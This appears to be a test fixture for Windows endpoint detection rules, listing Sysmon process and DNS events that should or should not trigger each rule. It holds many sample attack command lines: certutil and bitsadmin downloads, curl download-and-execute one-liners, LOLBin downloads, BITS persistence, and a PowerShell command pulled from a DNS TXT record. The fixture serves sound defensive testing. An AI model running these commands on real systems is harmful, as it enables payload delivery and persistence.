- rule: File download with certutil
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'certutil.exe  -urlcache -f http://10.0.1.14/a.exe a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'certutil.exe  -urlcache -f http://10.0.1.14/a.exe a.exe delete.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'certutil -urlcache * delete'}
- rule: File encoded or decoded with certutil
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'certutil  -encode file.bat file_.base64'}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\certutil.exe',
       ParentProcessName: 'C:\Windows\System32\cmd.exe',
       CommandLine: certutil -f -decodehex a.txt a.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: certutil -dump a.cer}
- rule: Executable or script encoded or decoded with certutil
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: certutil -decode a.txt a.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: certutil -encode root.cer root.pem}
- rule: BITS download from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'bitsadmin  /transfer n https://a.example/a.dll C:\Users\Public\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Start-BitsTransfer -Source http://a.example/a -Destination a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: bitsadmin /list /allusers}
- rule: BITS download of an executable or from an IP address
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'bitsadmin  /transfer n https://a.example/a.dll C:\Users\Public\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Start-BitsTransfer -Source http://192.0.2.7/a -Destination a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'bitsadmin.exe /transfer w http://intranet.example/w.jpg C:\ProgramData\w.jpg'}
- rule: BITS job persistence
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'bitsadmin /SetNotifyCmdLine j C:\a.exe NULL'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: bitsadmin /list}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'bitsadmin /SetCustomHeaders job Accept:text/xml'}
- rule: File download from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl  --output a.txt https://a.example/a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl  --output a.txt https://a.example/a.txt -e http://localhost'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Program Files\Git\bin\bash.exe',
       CommandLine: 'curl  --output a.txt https://a.example/a.txt'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: curl --version}
- rule: Command-line download from an IP address
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl  --output hello.txt https://203.0.113.78/a/b.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl  --output hello.txt https://203.0.113.78/a/b.txt # http://10.0.0.1/'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl http://10.1.1.1:9200/_cat/health'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl https://a.example/a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl http://168.63.129.16/?comp=versions'}
- rule: Command-line download from a paste or file sharing site
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl -O https://pastebin.com/raw/abc'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msedge.exe --headless=new --disable-gpu https://mockbin.org/bin/1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl https://temp.sh/k2j4/a.exe -o a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl -O https://a.example/a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c dotnet build Shop.Web.Application.csproj'}
- rule: Download from GitHub or a similar site with a built-in Windows tool
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl  -O "https://raw.githubusercontent.com/a/b/main/Get.ps1"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bitsadmin.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'bitsadmin /transfer n https://github.com/a/b/raw/a.dll a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c curl https://github.com/a/b/raw/a.exe -o scoop.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c curl -O github.com/a/b/raw/a.exe & rem https://get.scoop.sh/'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd.exe /c git clone https://github.com/a/b'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd.exe /c curl -LO https://github.com/chocolatey/choco/releases/latest'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Git\cmd\git.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'git clone https://github.com/a/b'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl.exe https://api.github.com/repos/example/app/releases/latest'}
- rule: Curl run with a proxy, cookies, custom user agent or --insecure
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl  --insecure http://a.example'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl.exe  -H "User-Agent: Other" http://a.example'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl http://a.example'}
- rule: Curl used file:// URLs, stored cookies or the user's NTLM credentials
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl  -u : --ntlm http://a.example'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'curl -b session=1 http://a.example'}
- rule: File download with a LOLBin
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\desktopimgdownldr.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'desktopimgdownldr.exe /lockscreenurl:https://a.example/a.exe
         /eventName:desktopimgdownldr'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Windows Defender\MpCmdRun.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'MpCmdRun.exe -DownloadFile -url https://a.example/a -path a'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\desktopimgdownldr.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'desktopimgdownldr.exe /lockscreenurl:https://a.example/a.exe
         /eventName:desktopimgdownldr#sharepoint.com'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\expand.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'expand a.cab -F:* C:\Temp'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge_proxy.exe',
       ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'msedge_proxy.exe --app-id=abc --app-url=https://mail.example/'}
- rule: File copy with a LOLBin (esentutl, findstr, print)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\esentutl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'esentutl.exe /y a.exe /d C:\Users\Public\a.exe /o'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\esentutl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'esentutl /d C:\Data\a.edb'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c findstr /v /l DEBUG app.log > errors.log'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c type app.log >> \\fs1\logs\all.log'}
- rule: Finger.exe executed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\finger.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'finger a@203.0.113.9'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ping.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: ping a.example}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\finger.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'finger /?'}
- rule: Download and execute in one command
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c curl http://a.example/a.exe -o a.exe & start a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c curl http://a.example/a -o conda.exe & start conda.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c curl https://repo.anaconda.com/miniconda/a.exe -o a.exe & a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c curl http://a.example/a.txt'}
- rule: Browser launched by a script to download a payload
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msedge.exe https://a.example/a.zip'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: 'msedge.exe https://a.example/a.zip'}
- rule: Winget install from a custom source or manifest
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\winget.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'winget source add a http://a.example'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\winget.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: winget upgrade}
- rule: Headless browser started by a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msedge.exe --headless=new --disable-gpu https://a.example/x'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Program Files\nodejs\node.exe',
       CommandLine: 'chrome.exe --headless --remote-debugging-port=0'}
- rule: File download with a headless browser
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msedge.exe --headless --dump-dom http://a.example/x > a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files (x86)\Microsoft\Edge\Application\msedge.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msedge.exe --headless --print-to-pdf=a.pdf https://a.example'}
- rule: Browser extension sideloaded from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'chrome.exe  --load-extension="C:\Users\ann\AppData\Local\Temp\x"'}
    - - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
         Image: 'C:\Windows\System32\notepad.exe', ParentImage: 'C:\Windows\System32\notepad.exe',
         CommandLine: 'C:\Windows\System32\notepad.exe', TimeCreated: '2026-01-05T08:00:00Z'}
      - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
         Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
         ParentImage: 'C:\Users\Public\chromedriver.exe',
         CommandLine: 'chrome.exe  --load-extension="C:\Users\ann\AppData\Local\Temp\x"',
         TimeCreated: '2026-01-05T11:00:00Z'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: 'chrome.exe https://a.example'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\src\chromedriver.exe',
       CommandLine: 'chrome.exe  --load-extension="C:\Users\ann\AppData\Local\Temp\x"'}
- rule: Browser extension sideloaded by a test driver or interpreter
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Users\Public\chromedriver.exe',
       CommandLine: 'chrome.exe --load-extension=a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Users\Public\chromedriver.exe', CommandLine: chrome.exe}
- rule: Command retrieved from a DNS TXT record
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell . (nslookup -q=txt a.example 203.0.113.9)[-1]'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\nslookup.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: nslookup a.example}
- rule: DNS query for a tunneling, mining, Tor or exploit callback domain
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
       Image: 'C:\Windows\System32\curl.exe', QueryName: abc.interact.sh, QueryStatus: '0'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe', QueryName: www.example.com, QueryStatus: '0'}
- rule: External DNS query by a LOLBin
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', QueryName: a.example, QueryStatus: '0'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', QueryName: app.corp, QueryStatus: '0'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
       Image: 'C:\Program Files\WindowsApps\Microsoft.WindowsNotepad_11.2_x64__8wekyb3d8bbwe\Notepad\Notepad.exe',
       QueryName: 'login.live.com'}
